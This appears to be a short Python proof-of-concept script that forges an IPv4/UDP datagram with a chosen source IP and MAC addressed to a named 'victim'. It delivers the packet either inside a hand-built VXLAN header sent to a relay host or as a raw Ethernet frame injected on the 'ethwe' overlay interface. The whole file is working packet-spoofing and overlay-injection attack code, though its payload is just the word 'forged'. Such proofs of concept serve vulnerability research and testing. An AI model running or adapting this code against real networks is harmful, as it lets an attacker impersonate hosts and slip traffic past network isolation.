"""Send a datagram with a forged source, as a raw frame or inside VXLAN."""

import socket
import struct
import sys


def checksum(data):
    total = sum(struct.unpack(f">{len(data) // 2}H", data))
    while total >> 16:
        total = (total & 0xFFFF) + (total >> 16)
    return ~total & 0xFFFF


sent, source_mac, victim_mac, source, victim, between = sys.argv[1:]
udp = struct.pack(">4H", 7777, 7777, 14, 0) + b"forged"
ends = socket.inet_aton(source) + socket.inet_aton(victim)
head = struct.pack(">BBHHHBBH", 0x45, 0, 34, 1, 0, 64, 17, 0)
head = head[:10] + struct.pack(">H", checksum(head + ends)) + ends
macs = bytes.fromhex((victim_mac + source_mac).replace(":", ""))
if sent == "vxlan":  # with an ordinary socket, to this host
    frame = struct.pack(">B3xI", 8, 6784 << 8) + macs + b"\x08\x00" + head + udp
    socket.socket(socket.AF_INET, socket.SOCK_DGRAM).sendto(frame, (between, 6784))
else:  # with these octets between MACs and type
    raw = socket.socket(socket.AF_PACKET, socket.SOCK_RAW)
    raw.bind(("ethwe", 0))
    raw.send(macs + bytes.fromhex(between) + b"\x08\x00" + head + udp)
